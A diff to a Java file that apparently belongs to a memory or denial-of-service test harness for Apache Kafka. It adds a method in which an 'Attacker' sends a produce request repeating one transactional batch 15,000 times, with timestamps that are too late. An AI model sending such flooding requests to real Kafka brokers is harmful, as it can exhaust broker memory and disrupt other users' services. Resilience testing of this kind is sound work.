@@ -1,9 +1,14 @@
 package dev.ritsem.multijvm.memory;
 
 import java.io.IOException;
+import java.util.Arrays;
+import java.util.Collections;
 import java.util.Map;
 import org.apache.kafka.common.compress.Compression;
 import org.apache.kafka.common.message.FetchRequestData;
+import org.apache.kafka.common.message.ProduceRequestData;
+import org.apache.kafka.common.message.ProduceRequestData.PartitionProduceData;
+import org.apache.kafka.common.message.ProduceRequestData.TopicProduceData;
 import org.apache.kafka.common.record.internal.MemoryRecords;
 import org.apache.kafka.common.record.internal.SimpleRecord;
 
@@ -47,6 +52,24 @@ final class LogFloods {
 
   static void inflate(Attacker attacker) throws IOException {
     KafkaFloods.produce(attacker, INFLATING, 1, LongKey.BATCH);
+  }
+
+  /** The same partition many times, with a timestamp that is too late in each record. */
+  static void rejectInTransaction(Attacker attacker) throws IOException {
+    SimpleRecord[] records = new SimpleRecord[100];
+    Arrays.fill(records, new SimpleRecord(Long.MAX_VALUE / 2, new byte[0]));
+    PartitionProduceData batch =
+        new PartitionProduceData()
+            .setRecords(
+                MemoryRecords.withTransactionalRecords(Compression.NONE, 1, (short) 0, 0, records));
+    ProduceRequestData request = new ProduceRequestData().setAcks((short) 1);
+    request
+        .topicData()
+        .add(
+            new TopicProduceData()
+                .setName(Attacker.TOPIC)
+                .setPartitionData(Collections.nCopies(15_000, batch)));
+    attacker.call(9, request);
   }
 
   /** Each batch has an expired record, so the response is a copy. */
